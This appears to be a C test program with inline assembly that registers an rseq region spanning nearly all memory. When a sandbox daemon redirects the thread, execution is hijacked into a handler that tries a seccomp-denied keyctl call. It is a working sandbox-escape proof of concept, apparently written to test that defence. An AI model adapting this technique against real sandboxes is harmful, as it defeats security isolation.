// Declares nearly all of memory a restartable sequence, so that the kernel sends the thread to our handler
// whenever the daemon points it at code of its own. The handler then tries a call that seccomp denies.
#include <stdint.h>
#include <stdio.h>
#include <sys/syscall.h>
#include <unistd.h>

struct { uint32_t cpu_start, cpu; volatile uint64_t section; uint64_t rest[2]; } area __attribute__((aligned(32)));
struct { uint32_t version, flags; uint64_t start, length, abort; } section __attribute__((aligned(32)));
volatile long hijacked, result;

void handler(void);
__asm__(".long 0x53053053\n"
	"handler: incq hijacked\n"
	"  movq $section, area+8\n"
	"  test %rax, %rax\n" // a single call of the daemon's is checked, so make it
	"  jz 1f\n"
	"  syscall\n"
	"1: mov $250, %eax\n" // keyctl(KEYCTL_CAPABILITIES, NULL, 0) only reads
	"  mov $31, %edi\n xor %esi, %esi\n xor %edx, %edx\n"
	"  syscall\n"
	"  mov %rax, result\n"
	"  movq $0, area+8\n"
	"  lea -128(%rbx), %rax\n" // on to the trampoline
	"  jmp *%rax\n");

int main(void) {
	section.start = 1 << 28, section.length = 0x7fffffffe000 - section.start, section.abort = (uint64_t)handler;
	if (syscall(SYS_rseq, &area, sizeof area, 0, 0x53053053) != 0)
		return perror("rseq"), 1;
	fclose(fopen("/ready", "w"));
	while (!hijacked)
		area.section = (uint64_t)&section;
	area.section = 0;
	printf("ran %ld times during a capture; keyctl gave %ld\n", hijacked, result);
}
